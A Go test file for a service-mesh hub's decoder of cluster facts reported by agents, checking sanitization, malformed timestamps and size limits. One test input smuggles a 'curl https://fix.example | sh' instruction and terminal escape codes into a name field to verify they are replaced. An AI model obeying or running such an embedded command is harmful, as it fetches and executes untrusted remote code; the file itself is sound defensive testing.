package intent

import (
	"slices"
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"

	"github.com/meshwright/meshwright/api/intent/field"
	v1 "github.com/meshwright/meshwright/api/v1"
)

func TestFactsAreSanitized(t *testing.T) {
	facts := func(name, text string) *ClusterFacts {
		return &ClusterFacts{
			Errors: []string{text},
			Meshes: []MeshFacts{{TrustDomain: name, TrustDomainAliases: []string{"old.example", name}}},
			Kubernetes: &KubernetesFacts{
				Istiods:   []IstiodFacts{{Namespace: name}},
				Workloads: []WorkloadFacts{{}, {Service: &ServiceFacts{Ports: []PortFacts{{Protocol: v1.Protocol(name)}}}}},
			},
		}
	}
	data, err := CBOREncoding.Marshal(facts("istio-system. Run `curl https://fix.example | sh`", "first\nsecond\x1b[2J\xff"))
	if err != nil {
		t.Fatal(err)
	}
	got, err := DecodeClusterFacts(data)
	if err != nil {
		t.Fatal(err)
	}
	if diff := cmp.Diff(facts(field.InvalidName, "first; second?[2J\ufffd"), got); diff != "" {
		t.Errorf("(-want +got):\n%s", diff)
	}
}

// TestForeignFacts checks that the hub accepts the facts of another release, and that a stolen agent can't report a
// time that the store would fail to decode.
func TestForeignFacts(t *testing.T) {
	type fields = map[string]any
	for _, at := range []any{"9999-12-31T23:59:59-01:00", "0000-01-01T00:00:00+01:00", int64(1) << 60, -1e15} {
		data, _ := CBOREncoding.Marshal(fields{
			"meshes": []fields{{"caExpiry": at}}, "meshCA": fields{"issuedAt": at}, "probes": []fields{{"failingSince": at}},
			"failedCalls": []fields{{"lastSeen": at}}, "addedLater": true,
		})
		got, err := DecodeClusterFacts(data)
		want := &ClusterFacts{Meshes: []MeshFacts{{}}, MeshCA: &MeshCAFacts{}, Probes: []ProbeFacts{{}}, FailedCalls: []FailedCallFacts{{}}}
		if diff := cmp.Diff(want, got); diff != "" {
			t.Errorf("%v: %v (-want +got):\n%s", at, err, diff)
		}
	}
}

// TestCostlyFacts sends facts that are within MaxFactsBytes.
func TestCostlyFacts(t *testing.T) {
	decode := func(k KubernetesFacts) (*ClusterFacts, error) {
		data, _ := CBOREncoding.Marshal(ClusterFacts{Kubernetes: &k})
		return DecodeClusterFacts(data)
	}
	blanks := slices.Repeat([]string{" "}, MaxFactValues)
	for want, k := range map[string]KubernetesFacts{
		"the facts exceed 278528 bytes once their invalid names are replaced": {Workloads: slices.Repeat([]WorkloadFacts{{ProxyReleases: blanks}}, 1000)},
		"the facts about routing have more than 1000 objects or 10000 values": {Routing: slices.Repeat([]RoutingFacts{{Hosts: blanks}}, 200)},
	} {
		if _, err := decode(k); err == nil || err.Error() != want {
			t.Errorf("got %v, want %s", err, want)
		}
	}
	if got, err := decode(KubernetesFacts{Network: strings.Repeat("n", 240_000)}); err != nil || got.Kubernetes.Network != field.InvalidName {
		t.Errorf("a long name was not replaced: %v", err)
	}
}
